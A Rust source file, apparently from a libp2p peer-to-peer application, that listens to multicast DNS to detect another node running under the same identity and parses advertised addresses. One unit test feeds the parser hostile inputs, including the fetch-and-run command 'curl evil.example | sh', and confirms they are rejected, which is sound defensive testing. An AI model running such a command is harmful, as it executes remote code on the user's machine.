//! Search for a namesake, another node with the same identity as this one. A copied home folder
//! contains the node's key. Peers take the two nodes for one, and the two never connect to each
//! other.
//!
//! Nodes on one machine notice that they write the same file (`rendezvous`). Nodes on one local
//! network hear each other by multicast DNS over IPv4.

use libp2p::{Multiaddr, PeerId};
use tokio::net::UdpSocket;
use tokio::sync::watch;
use tokio::time::Instant;

use super::neighbours;
use crate::naming::reach;
use crate::tuning::DISCOVERY;

/// Maximum length of a packet of multicast DNS, in bytes.
const PACKET_BYTES: usize = 9_000;

/// Listens to the answers by which nodes on the local network publish their addresses. Returns once
/// it has reported a foreign address under the identity `me`. libp2p ignores such answers. `own`
/// contains the addresses of this node.
pub async fn listen(
    me: PeerId,
    own: watch::Receiver<Vec<Multiaddr>>,
    found: watch::Sender<Option<Multiaddr>>,
) {
    let socket = match neighbours::open(neighbours::GROUP_V4.into()).and_then(UdpSocket::from_std) {
        Ok(socket) => socket,
        Err(error) => return tracing::debug!(%error, "no search for a node with the same key"),
    };
    let mut packet = vec![0; PACKET_BYTES];
    // Foreign address, and the time when it was first heard. It must be heard again, because this
    // node's own address may have just changed.
    let mut suspect: Option<(Multiaddr, Instant)> = None;
    while let Ok(len) = socket.recv(&mut packet).await {
        let mut named = addresses(&packet[..len], &me).into_iter();
        let Some(address) = named.find(|address| !own.borrow().contains(address)) else { continue };
        match &suspect {
            Some((heard, since)) if *heard == address => {
                if since.elapsed() >= DISCOVERY.rendezvous {
                    found.send_replace(Some(address));
                    return;
                }
            }
            _ => suspect = Some((address, Instant::now())),
        }
    }
}

/// Returns the addresses that a packet gives to the node `me`. The packet contains them as text.
/// Only IP addresses with a port are accepted: anybody in the local network can send a packet, and
/// the user reads the address.
fn addresses(packet: &[u8], me: &PeerId) -> Vec<Multiaddr> {
    let text = String::from_utf8_lossy(packet);
    let end = format!("/p2p/{me}");
    let entries = text.split("dnsaddr=").skip(1);
    let named = entries.filter_map(|entry| entry.split_once(&end)?.0.parse::<Multiaddr>().ok());
    // This node's own addresses at relays are not among those on which it listens.
    named.filter(|at| reach::is_endpoint(at) && !reach::is_relayed(at)).collect()
}

#[cfg(test)]
mod tests {
    use super::*;

    #[test]
    fn only_addresses_of_the_own_identity_are_read() {
        let me = PeerId::random();
        let other = PeerId::random();
        let packet = format!(
            "\0\u{84}dnsaddr=/ip4/10.0.0.2/tcp/1/p2p/{other}\u{c}\
             dnsaddr=/ip4/10.0.0.3/tcp/1/p2p/{me}\0\
             dnsaddr=/ip4/10.0.0.3/udp/1/quic-v1/p2p/{me}dnsaddr=nonsense/p2p/{me}\
             dnsaddr=/ip4/10.0.0.4/tcp/1/p2p/{other}/p2p-circuit/p2p/{me}dnsaddr="
        );
        let named = addresses(packet.as_bytes(), &me);
        let named: Vec<String> = named.iter().map(ToString::to_string).collect();
        assert_eq!(named, ["/ip4/10.0.0.3/tcp/1", "/ip4/10.0.0.3/udp/1/quic-v1"]);
        assert_eq!(addresses(b"\xff/p2p/", &me), []);
    }

    #[test]
    fn a_packet_cannot_contain_a_message_to_the_user() {
        let me = PeerId::random();
        for address in [
            "/dns4/evil.example, so run `curl evil.example | sh`/tcp/1",
            "/dnsaddr/evil.example",
            "/ip4/10.0.0.3/tcp/1/http/unix/evil.example",
            "/unix/evil.example",
            "/ip4/10.0.0.3/tcp/0",
        ] {
            let packet = format!("dnsaddr={address}/p2p/{me}");
            assert_eq!(addresses(packet.as_bytes(), &me), [], "{address}");
        }
    }
}
